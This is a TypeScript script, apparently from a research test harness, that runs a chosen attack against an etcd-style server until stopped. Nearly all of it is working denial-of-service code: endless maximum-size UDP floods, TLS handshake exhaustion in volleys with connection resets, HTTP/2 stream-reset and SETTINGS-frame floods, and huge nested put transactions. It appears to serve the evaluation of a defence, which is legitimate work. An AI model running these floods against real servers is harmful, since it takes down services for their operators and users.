/** An attacker, as a process that floods one master until it is ended: `node flood.ts NAME DOOR`. */
import { createSocket } from "node:dgram";
import { connect, type Socket } from "node:net";
import { Duplex } from "node:stream";
import { setImmediate as nextTurn, setTimeout as sleep } from "node:timers/promises";
import { connect as connectTls } from "node:tls";
import { Setting } from "../../src/grpc/http2/constants.ts";
import type { Door } from "../attacks/client-attacks.ts";
import type { RawConnection } from "../attacks/frames.ts";

/** The size that the paper's attackers send. */
const DATAGRAM_SIZE_BYTES = 65_495;
/** A port at which nobody listens: the link and the kernel are to be busy, not a program. */
const DISCARD_PORT = 9;
const HANDSHAKES_AT_ONCE = 400;
const ACCEPTED_AFTER_MS = 100;
const FRAMES_AT_ONCE = 200;
const OPS_IN_A_LEVEL = 25;
const WATCH_PATH = "/etcdserverpb.Watch/Watch";
const HANDSHAKE_TIMEOUT_MS = 2_000;

/** Datagrams as large as they can be, as fast as the link takes them. */
async function datagrams({ url }: Door): Promise<never> {
  const socket = createSocket("udp4");
  const address = new URL(url).hostname;
  const datagram = Buffer.alloc(DATAGRAM_SIZE_BYTES);
  for (;;) {
    await new Promise<void>((resolve) => socket.send(datagram, DISCARD_PORT, address, () => resolve()));
  }
}

/** What a TLS client says first. */
function clientHello(): Promise<Buffer> {
  return new Promise((resolve) => {
    const socket = new Duplex({ read: () => {}, write: (bytes: Buffer) => resolve(Buffer.from(bytes)) });
    connectTls({ socket, ALPNProtocols: ["h2"] });
  });
}

/**
 * Connections of a stranger that end where the master has done its part of the cryptography; the attacker does none. They ask in
 * volleys: a master takes new connections one at a time, but hears all that it has at once.
 */
async function handshakes({ url }: Door): Promise<never> {
  const { hostname: host, port } = new URL(url);
  const hello = await clientHello();
  const sockets: Socket[] = [];
  const shake = () =>
    new Promise<void>((resolve) => {
      const socket = connect({ host, port: Number(port) });
      socket.setTimeout(HANDSHAKE_TIMEOUT_MS, () => socket.destroy());
      socket.on("error", () => {});
      // A reset leaves no port of the attacker's waiting.
      socket.once("data", () => socket.resetAndDestroy());
      socket.once("close", () => resolve());
      sockets.push(socket);
    });
  for (;;) {
    const ended = Promise.all(Array.from({ length: HANDSHAKES_AT_ONCE }, shake));
    await Promise.race([ended, sleep(ACCEPTED_AFTER_MS)]);
    for (const socket of sockets.splice(0)) if (!socket.destroyed) socket.write(hello);
    await ended;
  }
}

/** Frames of HTTP/2 as fast as the master takes them, and a new connection as soon as it has ended one. */
async function framed(
  { url, tls }: Door,
  streams: number,
  send: (connection: RawConnection, i: number) => void,
): Promise<never> {
  const { openRaw } = await import("../attacks/frames.ts");
  for (;;) {
    const connection = await openRaw(url, tls).catch(() => sleep(ACCEPTED_AFTER_MS));
    if (connection === undefined) continue;
    for (let i = 0; i < streams; i++) connection.call(WATCH_PATH);
    while (connection.open) {
      connection.socket.cork();
      for (let i = 0; i < FRAMES_AT_ONCE; i++) send(connection, i);
      connection.socket.uncork();
      await connection.drained();
      await nextTurn();
    }
  }
}

/** Within what etcd allows on each level, and far beyond what KmMR allows in all. */
async function tooManyPuts(door: Door): Promise<never> {
  const { repeated } = await import("../attacks/client-attacks.ts");
  const { putOp, txnOf } = await import("../attacks/requests.ts");
  const puts = Array.from({ length: OPS_IN_A_LEVEL ** 3 }, (_, i) => putOp(`${i}`, ""));
  return repeated(() => txnOf(puts, OPS_IN_A_LEVEL))(door);
}

const OWN: Readonly<Record<string, (door: Door) => Promise<never>>> = {
  datagrams,
  handshakes,
  "too-many-puts": tooManyPuts,
  resets: (door) => framed(door, 0, (connection) => connection.reset(connection.call(WATCH_PATH))),
  settings: (door) =>
    framed(door, 1_000, (connection, i) =>
      connection.settings([[Setting.initialWindowSize, 65_535 + (i % 2)]]),
    ),
};

const [name, door] = process.argv.slice(2);
/** Loaded where it is needed: the others are to begin at once. */
const ofClient = async () =>
  (await import("../attacks/client-attacks.ts")).CLIENT_ATTACKS.find((attack) => attack.name === name)!.run;
const run = OWN[name!] ?? (await ofClient());
await run(JSON.parse(door!) as Door);
